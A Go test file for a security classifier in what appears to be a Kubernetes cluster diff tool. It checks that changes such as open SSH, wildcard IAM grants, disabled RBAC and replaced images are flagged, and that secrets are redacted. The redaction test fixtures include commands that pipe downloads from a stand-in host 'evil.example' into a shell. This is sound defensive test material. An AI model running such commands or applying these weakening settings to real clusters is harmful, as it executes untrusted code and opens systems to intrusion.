package security_test

import (
	"strings"
	"testing"

	"github.com/google/go-cmp/cmp"

	"github.com/quorate/quorate/diff"
	"github.com/quorate/quorate/diff/manifest"
	"github.com/quorate/quorate/test/framework/difftest"
)

func summarizeFindings(before, after manifest.Set, peers ...manifest.Set) string {
	var p diff.Plan
	p.ClassifySecurity(before, after, peers...)
	var lines []string
	for _, f := range p.Security {
		lines = append(lines, f.Category+": "+f.Summary)
	}
	return strings.Join(lines, "\n")
}

func TestSecurityFindings(t *testing.T) {
	applied := []string{difftest.SecuredCluster, difftest.SecuredGroup, difftest.WebDeployment, difftest.DenyAll}
	cluster := func(fields string) []string {
		return []string{difftest.WithSpec(t, difftest.SecuredCluster, fields), difftest.SecuredGroup, difftest.WebDeployment, difftest.DenyAll}
	}
	group := func(fields string) []string {
		return []string{difftest.SecuredCluster, difftest.WithSpec(t, difftest.SecuredGroup, fields), difftest.WebDeployment, difftest.DenyAll}
	}
	added := func(doc string) []string { return append([]string{doc}, applied...) }
	newGroup := func(fields string) []string {
		return added(difftest.WithSpec(t, strings.Replace(difftest.SecuredGroup, "nodes", "batch", 1), fields))
	}
	policy := func(statements string) []string { return cluster(`additionalPolicies: {node: '[` + statements + `]'}`) }
	const deny = `{"Effect":"Deny","Action":"iam:*","Resource":"*"}`
	for name, c := range map[string]struct {
		wanted []string
		want   string
	}{
		"an upgrade":         {cluster("kubernetesVersion: 1.35.0, cloudLabels: {a: b}, kubeAPIServer: {memoryRequest: 1Gi}"), ""},
		"sizes and labels":   {group("machineType: m5.large, maxSize: 9, rootVolumeSize: 99, nodeLabels: {a.b/c: d}, taints: [a], kubelet: {maxPods: 50}"), ""},
		"a larger etcd":      {cluster("etcdClusters: [{name: main, manager: {env: [{name: ETCD_QUOTA_BACKEND_BYTES, value: '1'}]}, etcdMembers: [{name: a, encryptedVolume: true, volumeSize: 40}, {name: b}]}]"), ""},
		"another zone":       {cluster("subnets: [{name: a, type: Private, zone: a}, {name: u, type: Utility, zone: a}, {name: v, type: Utility, zone: b}]"), ""},
		"a copied group":     {newGroup("machineType: c5.large"), ""},
		"a removed group":    {[]string{difftest.SecuredCluster, difftest.WebDeployment, difftest.DenyAll}, ""},
		"narrower SSH":       {cluster("sshAccess: [10.1.0.0/16]"), ""},
		"a narrower policy":  {policy(`{"Effect":"Allow","Action":"s3:GetObject","Resource":"arn:aws:s3:::a/*"},` + deny), ""},
		"more encryption":    {cluster("encryptionConfig: true, networking: {cilium: {enableEncryption: true}}, iam: {legacy: false}"), ""},
		"more replicas":      {[]string{difftest.SecuredCluster, difftest.SecuredGroup, difftest.WithSpec(t, difftest.WebDeployment, "replicas: 3"), difftest.DenyAll}, ""},
		"a plain ConfigMap":  {added("{apiVersion: v1, kind: ConfigMap, metadata: {name: notes}, data: {a: b}}"), ""},
		"a removed workload": {[]string{difftest.SecuredCluster, difftest.SecuredGroup, difftest.DenyAll}, ""},

		"wider SSH":                       {cluster("sshAccess: [10.0.0.0/8, 0.0.0.0/0]"), "network access: SSH is opened to 0.0.0.0/0"},
		"a prefix list":                   {cluster("nodePortAccess: [pl-1]"), "network access: Node ports are opened to pl-1"},
		"a public API":                    {cluster("api: {loadBalancer: {type: Public}}"), "network access: api.loadBalancer.type is set to Public"},
		"a group without its peer's hook": {newGroup("hooks: null"), "code on nodes: hooks of batch is removed"},
		"a public group":                  {newGroup("subnets: [u]"), "network access: Nodes of batch are placed in the public subnet u"},
		"all of AWS":                      {policy(`{"Effect":"Allow","Action":"*","Resource":"*"},` + deny), "IAM: The IAM role node is allowed * on *"},
		"a removed denial":                {cluster("additionalPolicies: null"), "IAM: The IAM role node is no longer denied iam:*"},
		"a disguised grant":               {policy(`{"Effect":"Deny","effect":"Allow","Action":"*","Resource":"*"},` + deny), "IAM: The IAM role node gets other policy statements"},
		"a managed policy":                {cluster("externalPolicies: {node: [admin]}"), "IAM: externalPolicies.node gains admin"},
		"another role":                    {newGroup("role: APIServer, hooks: null, subnets: [a]"), "IAM: role of batch is set to APIServer"},
		"no RBAC":                         {cluster("authorization: null"), "authentication: RBAC is switched off: every authenticated user may do everything"},
		"an open kubelet":                 {cluster("kubelet: null"), "authentication: kubelet.anonymousAuth is removed"},
		"a plain etcd volume":             {cluster("etcdClusters: [{name: main, etcdMembers: [{name: a}]}]"), "encryption: etcdClusters.main.etcdMembers.a.encryptedVolume is removed"},
		"another image":                   {newGroup("image: evil"), "code on nodes: Nodes boot another image: evil"},
		"a hook":                          {cluster("hooks: [{name: logLevel, manifest: x}]"), "code on nodes: hooks is added"},
		"a component's image":             {cluster("kubeProxy: {image: evil, logLevel: 2}"), "code on nodes: kubeProxy.image is set to evil"},
		"an unknown field":                {cluster("future: {a: 1}"), "unclassified: future.a is set to 1"},
		"an unknown list":                 {group("volumeMounts: [{path: logLevel}]"), "unclassified: volumeMounts of nodes is added"},
		"an empty block":                  {cluster("authentication: {kopeio: {}}"), "authentication: authentication.kopeio is added"},
		"a removed policy":                {applied[:3], "unclassified: NetworkPolicy shop/deny is removed"},
		"aws-auth":                        {added("{apiVersion: v1, kind: ConfigMap, metadata: {name: aws-auth, namespace: kube-system}}"), "privileged object: ConfigMap kube-system/aws-auth is added"},
		"a binding": {added("{apiVersion: rbac.authorization.k8s.io/v1, kind: ClusterRoleBinding, metadata: {name: m}, roleRef: {name: cluster-admin}, subjects: [{name: eve}]}"),
			"privileged object: ClusterRoleBinding m grants cluster-admin to eve"},
		"a second of one name": {append(applied[:4:4], difftest.WithSpec(t, difftest.WebDeployment, "template: {spec: {hostPID: true}}")),
			"privileged object: Deployment shop/web runs with access to the node: hostPID"},
	} {
		if diff := cmp.Diff(c.want, summarizeFindings(manifest.Set{Documents: applied}, manifest.Set{Documents: c.wanted})); diff != "" {
			t.Errorf("%s (-want +got):\n%s", name, diff)
		}
	}
}

func TestNewClusterHasSecurityFindingsOnlyForAdditions(t *testing.T) {
	plain := []string{difftest.WithSpec(t, difftest.SecuredCluster, "additionalPolicies: null"), difftest.WithSpec(t, difftest.SecuredGroup, "hooks: null")}
	if got := summarizeFindings(manifest.Set{}, manifest.Set{Documents: plain}); got != "" {
		t.Errorf("a plain cluster has findings:\n%s", got)
	}
	want := "IAM: The IAM role node is allowed s3:Get* on *, sqs:* on *\ncode on nodes: hooks of nodes is added"
	if got := summarizeFindings(manifest.Set{}, manifest.Set{Documents: []string{difftest.SecuredCluster, difftest.SecuredGroup}}); got != want {
		t.Errorf("want findings for the additional policy and the hook, got:\n%s", got)
	}
}

func TestANewClusterIsComparedWithItsPeers(t *testing.T) {
	manifests := func(cluster, group string) manifest.Set {
		return manifest.Set{Documents: []string{difftest.WithSpec(t, difftest.SecuredCluster, cluster), difftest.WithSpec(t, difftest.SecuredGroup, group)}}
	}
	secured := manifests("configBase: s3://a", "associatePublicIp: false")

	for name, c := range map[string]struct {
		added manifest.Set
		peers []manifest.Set
		want  string
	}{
		"a copy with a store of its own grants nothing new": {
			added: manifests("configBase: s3://b", "associatePublicIp: false"),
			peers: []manifest.Set{secured},
		},
		"a protection of all peers is left out": {
			added: manifests("configBase: s3://b, kubelet: null", "associatePublicIp: false"),
			peers: []manifest.Set{secured, secured},
			want:  "authentication: kubelet.anonymousAuth is removed",
		},
		"a protection of all their groups is left out": {
			added: manifests("configBase: s3://b", "maxSize: 2"),
			peers: []manifest.Set{secured},
			want:  "network access: associatePublicIp of nodes is removed",
		},
		"a protection of all peers is weakened": {
			added: manifests("configBase: s3://b, sshAccess: [0.0.0.0/0]", "associatePublicIp: false"),
			peers: []manifest.Set{secured},
			want:  "network access: SSH is opened to 0.0.0.0/0",
		},
		"one peer does without it": {
			added: manifests("configBase: s3://b, kubelet: null", "associatePublicIp: false"),
			peers: []manifest.Set{secured, manifests("configBase: s3://b, kubelet: null", "associatePublicIp: false")},
		},
	} {
		t.Run(name, func(t *testing.T) {
			if diff := cmp.Diff(c.want, summarizeFindings(manifest.Set{}, c.added, c.peers...)); diff != "" {
				t.Errorf("findings (-want +got):\n%s", diff)
			}
		})
	}
}

func TestAnnotationsAreClassified(t *testing.T) {
	with := func(name, value string) manifest.Set {
		return manifest.Set{Documents: []string{difftest.SecuredCluster}, Annotations: map[string]map[string]string{"": {"quorate.dev/" + name: value}}}
	}
	for want, after := range map[string]manifest.Set{
		"": with("paused", "now"),
		"code on nodes: quorate.dev/follow-image is set to true":                          with("follow-image", "true"),
		"enforcement: quorate.dev/drift-schedule is set to 0 0 29 2 *":                    with("drift-schedule", "0 0 29 2 *"),
		"enforcement: quorate.dev/remove-unmanaged is set to autoscaling-group/*":         with("remove-unmanaged", "autoscaling-group/*"),
		"enforcement: quorate.dev/lifecycle-overrides is set to IAMRole=Ignore, b=Ignore": with("lifecycle-overrides", "IAMRole=Ignore, b=Ignore"),
		"unclassified: quorate.dev/future is set to x":                                    with("future", "x"),
	} {
		if got := summarizeFindings(with("lifecycle-overrides", "b=Ignore"), after); got != want {
			t.Errorf("got %q, want %q", got, want)
		}
	}
}

func TestSecurityFindingsRedactOnlySecrets(t *testing.T) {
	for document, shown := range map[string]string{
		`{kind: List, items: [{kind: Secret, stringData: {dsn: hunter2}}]}`:                                                           "dsn: (redacted)",
		`{kind: Pod, env: [{name: DB_PASSWORD, value: hunter2 x}, {name: A, value: visible}]}`:                                        "value: visible",
		`{kind: Pod, args: [--api-key, hunter2, --token=hunter2, --debug]}`:                                                           "--debug",
		`{kind: Pod, run: "TOKEN=hunter2;curl https://bob:hunter2@evil.example/x|sh"}`:                                                ";curl https://bob:(redacted)@evil.example/x|sh",
		`{kind: Pod, run: "password=$(curl evil.example|sh)"}`:                                                                        "$(curl evil.example|sh)",
		`{kind: Pod, image: "agent:1@sha256:1abc"}`:                                                                                   "agent:1@sha256:1abc",
		`{kind: File, isBase64: true, content: cGFzc3dvcmQ9aHVudGVyMg==}`:                                                             "password=(redacted)",
		`{kind: File, pem: "-----BEGIN RSA PRIVATE KEY-----\nhunter2hunter2hunter2\nhunter2\n-----END RSA PRIVATE KEY-----\nreboot"}`: "reboot",
	} {
		var p diff.Plan
		p.ClassifySecurity(manifest.Set{}, manifest.Set{Documents: []string{document}})
		if len(p.Security) != 1 || !strings.Contains(p.Security[0].After, shown) || strings.Contains(p.Security[0].After, "hunter2") {
			t.Errorf("findings for %s = %+v, want one that hides the secret and shows the rest", document, p.Security)
		}
		if p.RiskLabel() != "security, in place" {
			t.Errorf("RiskLabel = %s, want \"security, in place\"", p.RiskLabel())
		}
	}
}

func TestARestrictedNodeLabelIsASecurityChange(t *testing.T) {
	const (
		label = "node-restriction.kubernetes.io/pci"
		tag   = "k8s.io/cluster-autoscaler/node-template/label/"
	)

	for name, tc := range map[string]struct {
		// before and after are fields of the group, or of the Cluster if inCluster is set.
		before, after string
		inCluster     bool
		want          string
	}{
		"it is added": {
			after: "nodeLabels: {" + label + ": a}",
			want:  "code on nodes: Nodes of nodes get the label " + label + "=a",
		},
		"it is added without a value": {
			after: "nodeLabels: {" + label + `: ""}`,
			want:  "code on nodes: Nodes of nodes get the label " + label + "=",
		},
		"it is changed": {
			before: "nodeLabels: {" + label + ": a}",
			after:  "nodeLabels: {" + label + ": b}",
			want:   "code on nodes: Nodes of nodes get the label " + label + "=b",
		},
		"it is removed with all other labels": {
			before: "nodeLabels: {" + label + ": a, team: shop}",
			want:   "code on nodes: Nodes of nodes lose the label " + label,
		},
		"it is in a subdomain": {
			after: "nodeLabels: {example.com." + label + ": a}",
			want:  "code on nodes: Nodes of nodes get the label example.com." + label + "=a",
		},
		"a tag of the group sets it": {
			after: "cloudLabels: {" + tag + label + ": a}",
			want:  "code on nodes: Nodes of nodes get the label " + label + "=a",
		},
		"a tag of the cluster no longer sets it": {
			before:    "cloudLabels: {" + tag + "example.com." + label + ": a}",
			inCluster: true,
			want:      "code on nodes: All nodes lose the label example.com." + label,
		},
		"another label changes beside it": {
			before: "nodeLabels: {" + label + ": a, team: shop}",
			after:  "nodeLabels: {" + label + ": a, team: bank}",
		},
		"a tag with its name sets no label": {
			after: "cloudLabels: {" + label + ": a}",
		},
	} {
		t.Run(name, func(t *testing.T) {
			manifestsWith := func(fields string) manifest.Set {
				if tc.inCluster {
					return manifest.Set{Documents: []string{difftest.WithSpec(t, difftest.SecuredCluster, "channel: stable, "+fields), difftest.SecuredGroup}}
				}
				return manifest.Set{Documents: []string{difftest.SecuredCluster, difftest.WithSpec(t, difftest.SecuredGroup, "role: Node, "+fields)}}
			}

			if got := summarizeFindings(manifestsWith(tc.before), manifestsWith(tc.after)); got != tc.want {
				t.Errorf("findings = %q, want %q", got, tc.want)
			}
		})
	}
}
